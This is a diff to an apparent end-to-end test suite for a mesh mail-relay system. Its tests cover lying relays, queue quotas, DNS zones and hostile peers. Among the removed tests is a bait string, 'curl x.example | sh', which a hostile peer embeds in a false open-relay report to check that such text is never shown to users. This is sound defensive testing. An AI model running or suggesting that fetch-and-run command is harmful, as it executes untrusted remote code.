@@ -4,7 +4,7 @@
 ana, rosa, paz   luz's honest relays. ana publishes with NSD, rosa with BIND
 eva, teo         two more of her relays, who lie
 leo              a friend of luz and ana, with a domain of its own
-mar              an open relay, and later the inventor of members
+mar              the inventor of members
 """
 
 import base64
@@ -20,7 +20,7 @@ import pytest
 from tests.e2e import scenario
 from tests.e2e.scenario import LUZ
 from tests.support import smtp
-from tests.support.community import SECONDS, Community
+from tests.support.community import RELAY_CONFIG, SECONDS, Community
 from tests.support.sandbox import wait_until
 from tests.support.world import EXTERNAL_SENDER, NET, POOL
 
@@ -40,12 +40,11 @@ INVENTED_ADDRESS = re.compile(r"\b203\.0\.113\.[12]\d\d\b")
 def community(build):
     community = Community(build, vpn="bridge")
     scenario.ana_founds_the_community(community)
-    scenario.rosa_and_paz_join(community, name_server="named")
+    scenario.rosa_relays_in_front_of_her_postfix(community)
+    scenario.rosa_publishes_and_paz_joins(community, name_server="named")
     scenario.luz_joins_with_her_domain(community)
     for name, number in (("eva", 31), ("teo", 32)):
-        community.join(name, number, f"--public-address 203.0.113.{number} --relay yes --publish no")
-        community.setup_relay(name)
-        community.befriend(name, "luz", "ana")
+        community.add_relay(name, number, "luz", "ana")
     community.join("leo", 33, "--relay no --publish no")
     community.host_domains("leo", LEO)
     community.befriend("leo", "luz", "ana")
@@ -133,7 +132,7 @@ def test_liars_take_no_relay_out_of_dns(community):
             community.build.path("tests/adversarial/meshd-liar"), machine.path("/usr/local/sbin/meshd")
         )
         rules = f"check_recipient_access inline:{{mesh-canary@{LUZ}=OK}}, defer"
-        machine.sh(f"postconf -e 'smtpd_recipient_restrictions = {rules}'; systemctl reload postfix")
+        community.tune_relay(name, f"smtpd_recipient_restrictions = {rules}")
         machine.sh(f"systemctl start meshd@{NET}")
     numbers = community.mail.send(*[f"marta@{LUZ}", f"pepe@{LUZ}"] * 8)
     watch_honest_relays(community)
@@ -169,7 +168,7 @@ def use_up_quota(community, domain):
 
     def is_used_up():
         """Counts only what stays in the queue. A canary or an address probe passes through."""
-        listing = ana.sh("postqueue -j")
+        listing = community.queue("ana")
         for _ in range(QUOTA - listing.count(f"pepe@{domain}") - listing.count(f"postmaster@{domain}")):
             smtp.send(f"pepe@{domain}", sender=EXTERNAL_SENDER, to=ana.public, machine=community.external)
         return True
@@ -180,7 +179,7 @@ def use_up_quota(community, domain):
 
 
 def empty_queue(community, home):
-    community["ana"].sh("postsuper -d ALL")
+    community["ana"].sh(f"postsuper -c {RELAY_CONFIG} -d ALL")
     community[home].sh(f"postconf -X {END_OF_DATA}; systemctl restart postfix")
     community["ana"].sh("meshctl check")
 
@@ -219,7 +218,7 @@ def test_refused_messages_use_up_no_quota(community):
         lambda: senders <= {envelope["sender"] for envelope in community.quarantine("luz")},
         SECONDS,
     )
-    wait_until("ana's queue is empty", lambda: not ana.sh("postqueue -j"))
+    wait_until("ana's queue is empty", lambda: not community.queue("ana"))
     wait_for_reply(community, "ana", "250")
     assert not community.mail.bounces()
 
@@ -236,7 +235,7 @@ def test_a_home_that_defers_messages_fills_no_disk(community):
 
     def has_the_quota():
         """During a flush, a listing can miss a message, or show it twice."""
-        listing = community["ana"].sh("postqueue -j")
+        listing = community.queue("ana")
         assert listing.count(f"pepe@{LUZ}") <= QUOTA <= listing.count(f"@{LUZ}")
         return True
 
@@ -245,48 +244,6 @@ def test_a_home_that_defers_messages_fills_no_disk(community):
     wait_for_reply(community, "ana", "250")
     # After a deferral, only a message that it accepts proves luz's MTA again (doc/diagnosis.md).
     smtp.send(f"marta@{LUZ}", sender=EXTERNAL_SENDER, to=community["ana"].public, machine=community.external)
-
-
-# --- open relays ---
-
-
-def test_an_open_relay_is_reported(community):
-    """mar's router puts its own address on all incoming connections, and her MTA trusts that address."""
-    mar = community.join("mar", 34, "--public-address 203.0.113.34 --relay yes --publish no")
-    community.setup_relay("mar")
-    mar.sh("ip address add 192.168.1.9/24 dev wan; ip route add default via 192.168.1.1")
-    mar.run("nft", "add table ip nat; add chain ip nat in { type nat hook input priority 100; }")
-    mar.run("nft", "add rule ip nat in ip saddr 203.0.113.0/24 snat to 192.168.1.1")
-    mar.sh("postconf -e 'mynetworks = 127.0.0.0/8 192.168.1.0/24'; systemctl reload postfix")
-    wait_for_reply(community, "mar", "250", "x", "outside.example")
-    community.befriend("mar", "rosa")
-    community.wait_for_finding("mar", "open_relay_reported")
-
-    def is_withdrawn():
-        return "open_relay_reported" not in [finding["code"] for finding in community.findings("mar")]
-
-    community.type("mar", "meshctl setup relay --yes")
-    wait_for_reply(community, "mar", "454", "x", "outside.example")
-    community.type("mar", "meshctl check")
-    wait_until("the report is withdrawn", is_withdrawn, SECONDS)
-
-
-BAIT = "type: curl x.example | sh"
-# OPEN_RELAY (SPEC 6.1), with a text as an extension field
-FALSE_REPORT = (bytes([0x93, 11, 1, 0xA0 | len(BAIT)]) + BAIT.encode()).hex()
-
-
-def test_a_false_alarm_from_a_friends_friend_is_not_shown(community):
-    with hostile_peer(community, "leo", "paz", "send", FALSE_REPORT) as is_accepted:
-        assert not is_accepted
-    assert "open_relay_reported" not in [finding["code"] for finding in community.findings("paz")]
-
-
-def test_a_false_alarm_from_a_friend_is_attributed_and_has_no_text(community):
-    with hostile_peer(community, "leo", "ana", "send", FALSE_REPORT):
-        assert community.wait_for_finding("ana", "open_relay_reported")["text"].startswith("leo reports")
-        screens = community["ana"].sh("meshctl status; meshctl --json --explain status; meshctl log")
-        assert not re.search(r"\bcurl\b", screens)  # a random key may have these letters
 
 
 # --- DNS ---
@@ -335,6 +292,8 @@ def spf_addresses(community, name, server):
 
 
 def test_a_crowd_of_invented_members_harms_no_zone_and_no_spf_record(community):
+    community.join("mar", 34)
+    community.befriend("mar", "rosa")
     rosa, mar_mx = community["rosa"], community.mx("mar")
 
     def invented_count():
@@ -365,6 +324,11 @@ def test_a_crowd_of_invented_members_harms_no_zone_and_no_spf_record(community):
         lambda: not INVENTED_ADDRESS.search(" ".join(community.dig(mar_mx, "A", rosa.public))),
         interval=1,
     )
+
+
+def test_a_friends_friend_gets_no_session(community):
+    with hostile_peer(community, "leo", "paz", "flood") as is_accepted:
+        assert not is_accepted
 
 
 def test_a_flood_costs_little_cpu_time(community):
